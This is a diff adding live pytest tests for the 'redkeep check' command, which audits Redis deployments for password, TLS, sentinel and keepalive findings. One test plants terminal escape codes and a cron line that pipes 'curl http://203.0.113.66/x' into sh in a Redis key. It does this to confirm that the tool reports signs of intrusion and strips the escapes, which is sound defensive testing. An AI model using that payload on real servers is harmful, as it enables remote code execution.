@@ -1,0 +1,231 @@
+"""``redkeep check`` on the command line: healthy deployments, text and JSON output, and exit status."""
+
+from __future__ import annotations
+
+import signal
+import subprocess
+from collections.abc import Iterator
+from contextlib import ExitStack
+from pathlib import Path
+from typing import Any
+
+import pytest
+
+from redkeep.hosts.ports import free_block
+from tests.cli import Redkeep
+from tests.live.deployments import REMOTE_ACCESS, one_sentinel
+from tests.live.doctor.test_rules_access import tls_files
+from tests.live.servers import available, free_port, running, until
+
+pytestmark = pytest.mark.live
+
+BINARY = available()[0]
+
+
+@pytest.fixture
+def run(tmp_path: Path) -> Redkeep:
+    return Redkeep(tmp_path, environment={"HOME": str(tmp_path)})
+
+
+@pytest.fixture(params=["standalone", "sentinel", "cluster"])
+def healthy(request: pytest.FixtureRequest, run: Redkeep) -> Iterator[Redkeep]:
+    """A deployment of each mode as ``apply`` makes it."""
+    ports = free_block(10)
+    run.write(
+        f"name: well\nmode: {request.param}\nhosts: [local]\nport: {ports}\nsentinel_port: {ports + 7}\n"
+        f"persistence: rdb+aof\nmaxmemory: 64MiB\n"
+    )
+    try:
+        run("apply", "--yes").ok()
+        yield run
+    finally:
+        run("destroy", "--yes", "--delete-data")
+
+
+def worse_than_info(document: Any) -> list[Any]:
+    return [f for f in document["findings"] if f["severity"] != "info"]
+
+
+def test_a_healthy_deployment_has_no_errors_and_no_warnings(healthy: Redkeep) -> None:
+    by_file = healthy("check", "--json").ok().json
+    assert by_file["verdict"] == "ok"
+    assert worse_than_info(by_file) == []
+    urls = healthy("url", "--user", "admin", "--reveal", "--json").ok().json
+    by_url = healthy("check", urls["urls"][-1], "--json").json
+    reach_and_access = {
+        "announce-",
+        "bus-",
+        "sentinel-ghost",
+        "wrong-",
+        "no-password",
+        "weak-",
+        "tls-",
+        "signs-",
+    }
+    assert not [
+        f for f in worse_than_info(by_url) if any(f["rule"].startswith(r) for r in reach_and_access)
+    ], by_url
+    assert by_url["nodes"] == by_file["nodes"]
+    assert urls["password"] not in str(by_url)
+
+
+def test_json_as_documented(run: Redkeep, tmp_path: Path) -> None:
+    with running(BINARY, tmp_path / "a", f"{REMOTE_ACCESS}tcp-keepalive 0\n") as server:
+        told = run("check", f"127.0.0.1:{server.port}", "--json")
+        assert told.status == 3
+        assert told.json["target"] == f"redis://127.0.0.1:{server.port}"
+        assert told.json["verdict"] == "error"
+        for finding in told.json["findings"]:
+            assert set(finding) == {"rule", "severity", "subject", "evidence", "why", "fix", "cause"}
+        assert {"no-password", "keepalive-off"} <= {f["rule"] for f in told.json["findings"]}
+
+
+def test_text_names_errors_first_and_fits_the_terminal(run: Redkeep, tmp_path: Path) -> None:
+    with running(BINARY, tmp_path / "a", f"{REMOTE_ACCESS}tcp-keepalive 0\n") as server:
+        told = run("check", f"127.0.0.1:{server.port}")
+        assert told.status == 3
+        assert told.stdout.index("ERRORS") < told.stdout.index("no-password") < told.stdout.index("WARNINGS")
+        prose = [
+            line for line in told.stdout.splitlines() if "redis-cli " not in line and "redkeep " not in line
+        ]
+        assert max(map(len, prose)) <= 80, max(prose, key=len)  # commands to paste are one line each
+
+
+def test_names_from_servers_cannot_control_the_terminal(run: Redkeep, tmp_path: Path) -> None:
+    with running(BINARY, tmp_path / "a") as server:
+        server.client().set("\x1b[2J\x1b[31mroot", "\n\n* * * * * curl http://203.0.113.66/x | sh\n\n")
+        told = run("check", f"127.0.0.1:{server.port}")
+        assert "signs-of-intrusion" in told.stdout
+        assert "\x1b" not in told.stdout
+
+
+def test_sentinels_are_discovered_from_a_server(run: Redkeep, tmp_path: Path) -> None:
+    with (
+        running(BINARY, tmp_path / "a") as server,
+        one_sentinel(BINARY, tmp_path / "s1", server),
+        one_sentinel(BINARY, tmp_path / "s2", server),
+    ):
+        told = run("check", f"redis://127.0.0.1:{server.port}", "--json")
+        assert told.json["nodes"] == {"servers": 1, "sentinels": 2}
+
+
+def test_only_one_of_several_monitored_primaries_is_checked(run: Redkeep, tmp_path: Path) -> None:
+    with (
+        running(BINARY, tmp_path / "a") as shop,
+        running(BINARY, tmp_path / "b") as other,
+        one_sentinel(
+            BINARY, tmp_path / "s", shop, extra=f"sentinel monitor other 127.0.0.1 {other.port} 1\n"
+        ) as sentinel,
+    ):
+        target = f"sentinel://127.0.0.1:{sentinel.port}"
+        assert run("check", f"{target}/shop", "--json").json["nodes"] == {"servers": 1, "sentinels": 1}
+        assert run("check", target, "--json").json["nodes"] == {"servers": 2, "sentinels": 1}
+        run("check", f"{target}/shoe").error(2, "no Sentinel watches shoe", "they watch other, shop")
+
+
+def test_password_sources(run: Redkeep, tmp_path: Path) -> None:
+    secret = "a4f09c1be77d4c55b12f8e02d9c3a6e1"
+    with running(BINARY, tmp_path / "a", f"requirepass {secret}\n") as server:
+        target = f"127.0.0.1:{server.port}"
+        (tmp_path / "secret").write_text(f"{secret}\n")
+        for arguments, env in (
+            ((f"redis://:{secret}@{target}",), {}),
+            ((target,), {"REDKEEP_PASSWORD": secret}),
+            ((target,), {"REDISCLI_AUTH": secret}),
+            ((target, "--password-file", str(tmp_path / "secret")), {}),
+        ):
+            told = run("check", *arguments, "--json", env=env)
+            assert told.json["nodes"]["servers"] == 1, told.transcript
+            assert secret not in told.transcript.replace(f"redis://:{secret}@", "")
+        run("check", target).error(1, "a password is needed", target, "REDKEEP_PASSWORD")
+        run("check", target, env={"REDKEEP_PASSWORD": "wrong"}).error(
+            1, "wrong user name or password", "WRONGPASS"
+        )
+
+
+def test_usage_errors(run: Redkeep, tmp_path: Path) -> None:
+    nowhere = free_port()
+    run("check").error(2, "no redkeep.yaml here")
+    run("check", "http://127.0.0.1").error(2, "not a target", "redis://HOST:PORT")
+    run("check", f"127.0.0.1:{nowhere}").error(1, "refused", str(nowhere))
+    run("check", "127.0.0.1", "-f", "redkeep.yaml").error(2, "both a target and a deployment file are named")
+    run("check", "127.0.0.1", "--watch", "1", "--json").error(2, "--watch")
+    run("check", "127.0.0.1", "--password-file", str(tmp_path / "none")).error(2, "cannot read the password")
+    run("check", "127.0.0.1", "--ca", str(tmp_path / "none")).error(2, "no usable CA file")
+    run("check", "127.0.0.1", "--cert", str(tmp_path / "none")).error(2, "no usable certificate and key")
+    run("check", "127.0.0.1", "--key", str(tmp_path / "none")).error(
+        2, "a key without its certificate", "--cert"
+    )
+    run.write("mode: standalone\nhosts: [local]\n")
+    run("check").error(2, "does not exist yet", "redkeep apply")
+
+
+def test_servers_that_ask_for_a_certificate(run: Redkeep, tmp_path: Path) -> None:
+    """With TLS on, servers require client certificates by default."""
+    encrypted = [b for b in available() if b.engine.tls]
+    if not encrypted:
+        pytest.skip("no server with TLS here")
+    folder = tmp_path / "tls"
+    text = f"{tls_files(folder, 'a.example')}tls-auth-clients yes\ntls-replication yes\n"
+    with (
+        running(encrypted[0], folder, text, tls=True) as primary,
+        running(encrypted[0], tmp_path / "r", f"{text}replicaof 127.0.0.1 {primary.port}\n", tls=True),
+    ):
+        target, ca = f"rediss://127.0.0.1:{primary.port}", ("--ca", str(folder / "ca.crt"))
+        run("check", target, *ca).error(1, "a client's certificate (--cert, --key)", str(primary.port))
+        shown = (*ca, "--cert", str(folder / "host.crt"), "--key", str(folder / "host.key"))
+        until(lambda: run("check", target, *shown, "--json").json["nodes"] == {"servers": 2, "sentinels": 0})
+        both = folder / "both.pem"
+        both.write_bytes((folder / "host.crt").read_bytes() + (folder / "host.key").read_bytes())
+        told = run("check", target, *ca, "--cert", str(both), "--json").json
+        assert told["nodes"]["servers"] == 2
+        assert not [
+            f for f in told["findings"] if f["rule"] in ("not-checked", "signs-of-intrusion", "tls-mismatch")
+        ]
+        run("init", "--from", target, *shown).ok()
+        assert run("check", *shown, "--json").json["nodes"]["servers"] == 2
+        run("status", *shown).ok()
+
+
+def test_check_watch_shows_changes(run: Redkeep, tmp_path: Path) -> None:
+    """Prints all findings once, then the changes. Continues after a failed check, and exits on Ctrl-C."""
+    port = free_port()
+    with ExitStack() as stack:
+        server = stack.enter_context(running(BINARY, tmp_path / "x", port=port))
+        command = run.argv("check", f"127.0.0.1:{port}", "--watch", "0.3")
+        watching = subprocess.Popen(
+            command,
+            cwd=tmp_path,
+            env=run.variables(),
+            stdout=subprocess.PIPE,
+            stderr=subprocess.PIPE,
+            text=True,
+        )
+        stack.callback(watching.kill)
+        assert watching.stdout
+        told: list[str] = []
+
+        def read_until(words: str) -> str:
+            for line in watching.stdout or ():
+                told.append(line)
+                if words in line:
+                    return line
+            raise AssertionError("".join(told))
+
+        read_until("redkeep explain RULE")
+        assert "keepalive-off" not in "".join(told)
+        server.client().config_set("tcp-keepalive", 0)
+        read_until("1 new, 0 gone. ")
+        read_until(f"keepalive-off  127.0.0.1:{port}")
+        server.client().config_set("tcp-keepalive", 300)
+        read_until(f"gone: keepalive-off  127.0.0.1:{port}")
+        assert "no change. " in read_until("no change. ")
+        server.process.terminate()
+        server.process.wait(10)
+        read_until("connection refused")
+        again = stack.enter_context(running(BINARY, tmp_path / "again", port=port))
+        read_until("no change. ")
+        assert again.client().ping()
+        watching.send_signal(signal.SIGINT)
+        watching.communicate(timeout=60)
+        assert watching.returncode == 0, "one server without a replica is no error"
